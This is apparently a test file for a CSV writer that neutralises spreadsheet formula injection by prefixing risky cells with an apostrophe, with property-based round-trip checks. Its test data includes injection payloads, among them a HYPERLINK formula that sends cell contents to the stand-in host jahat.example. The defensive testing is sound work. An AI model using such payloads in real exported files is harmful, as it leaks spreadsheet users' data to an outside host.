import assert from 'node:assert/strict'
import { test } from 'node:test'
import { parse } from 'csv-parse/sync'
import fc from 'fast-check'
import { csvLine } from './csv-write.ts'

test('a cell that a spreadsheet would run as a formula gets an apostrophe in front', () => {
  for (const cell of ['=1+1', '+62811', '-5', '@SUM(A1)', '\tx'])
    assert.equal(csvLine([cell]), `"'${cell}"\n`, cell)
  assert.equal(csvLine(['\r=1']), `"' =1"\n`)
  assert.equal(csvLine(['Siti "Ani"', 'a\r\nb', '']), '"Siti ""Ani""","a b",""\n')
})

test('also where a spreadsheet separates cells with semicolons: there the second cell of a line has no quotes', () => {
  const line = csvLine(['3201', 'Siti;=HYPERLINK("http://jahat.example/?"&A1);x', 'a\t@SUM(A1)'])
  const cells = parse(line, { delimiter: ';', relax_quotes: true, quote: null })[0]
  assert.deepEqual(
    cells?.filter((cell) => /^[=+@-]/.test(cell)),
    [],
  )
  assert.doesNotMatch(line, /\t@/)
})

test('written cells read back, one line per record', () => {
  fc.assert(
    fc.property(fc.array(fc.stringMatching(/^[a-z",;= \n-]{0,9}$/), { minLength: 1 }), (cells) => {
      const line = csvLine(cells)
      assert.equal(line.indexOf('\n'), line.length - 1)
      const [read] = parse(line)
      assert.deepEqual(
        read,
        cells.map((cell) =>
          (/^[=-]/.test(cell) ? `'${cell}` : cell).replaceAll('\n', ' ').replaceAll(/;(?=[=-])/g, ";'"),
        ),
      )
    }),
  )
})
